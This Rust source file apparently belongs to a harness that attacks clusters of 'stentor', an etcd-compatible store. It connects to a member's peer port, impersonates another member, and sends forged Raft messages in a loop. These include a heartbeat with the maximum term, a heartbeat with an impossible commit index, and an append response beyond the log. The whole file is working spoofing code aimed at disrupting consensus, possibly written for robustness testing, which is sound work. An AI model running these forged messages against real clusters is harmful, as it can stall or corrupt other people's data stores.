//! Sends Raft messages in the name of another member: one with a term close to the maximum, and one with a commit index
//! beyond the end of the log.

use std::time::Duration;

use anyhow::{Context, Result};
use stentor_proto::etcdserverpb::StatusRequest;
use stentor_proto::peerpb::peer_client::PeerClient;
use stentor_proto::peerpb::{MembersRequest, MessagesRequest, RaftMessage, Sender};
use tokio::time::{sleep, timeout};
use tonic::transport::Channel;

use super::{Done, Target, Targets};
use crate::client::Client;

/// Message types in eraftpb.
const APPEND_RESPONSE: u32 = 4;
const HEARTBEAT: u32 = 8;
/// Interval between two attempts per member.
const INTERVAL: Duration = Duration::from_millis(100);
/// Timeout of an attempt.
const TIMEOUT: Duration = Duration::from_secs(1);

pub(super) async fn run(targets: Targets) -> Result<()> {
    let attack = |target: Target, done: Done| async move {
        loop {
            // The member may refuse the messages or close the connection.
            if let Ok(Ok(())) = timeout(TIMEOUT, forge(&target)).await {
                done.one();
            }
            sleep(INTERVAL).await;
        }
    };
    targets.attack_all(1, attack).await
}

async fn forge(target: &Target) -> Result<()> {
    let mut client = PeerClient::connect(target.peer_endpoint.clone().context("no peer port")?).await?;
    let cluster = client.members(MembersRequest {}).await?.into_inner();
    let status = Client::lazy(&target.endpoint)?.maintenance.status(StatusRequest {}).await?.into_inner();
    let others = cluster.members.iter().map(|member| member.id).filter(|id| *id != cluster.member_id);
    let from = others.max_by_key(|id| *id == status.leader).context("no other member")?;
    let to = cluster.member_id;
    let message = RaftMessage { to, from, term: status.raft_term, ..RaftMessage::default() };
    let forged = [
        RaftMessage { kind: HEARTBEAT, term: u64::MAX, ..message.clone() },
        RaftMessage { kind: HEARTBEAT, commit: u64::MAX / 2, ..message.clone() },
        RaftMessage { kind: APPEND_RESPONSE, index: u64::MAX / 2, ..message },
    ];
    let sender = Sender { cluster_id: cluster.cluster_id, member_id: from, to, ..Sender::default() };
    for message in forged {
        send(&mut client, sender, message).await;
    }
    Ok(())
}

/// Sends one message on a new stream. The member may accept or refuse it.
async fn send(client: &mut PeerClient<Channel>, sender: Sender, message: RaftMessage) {
    let request = MessagesRequest { sender: Some(sender), ..Default::default() };
    let messages = [request, MessagesRequest { messages: vec![message], ..Default::default() }];
    if let Ok(answers) = client.messages(tokio_stream::iter(messages)).await {
        let _ = answers.into_inner().message().await;
    }
}
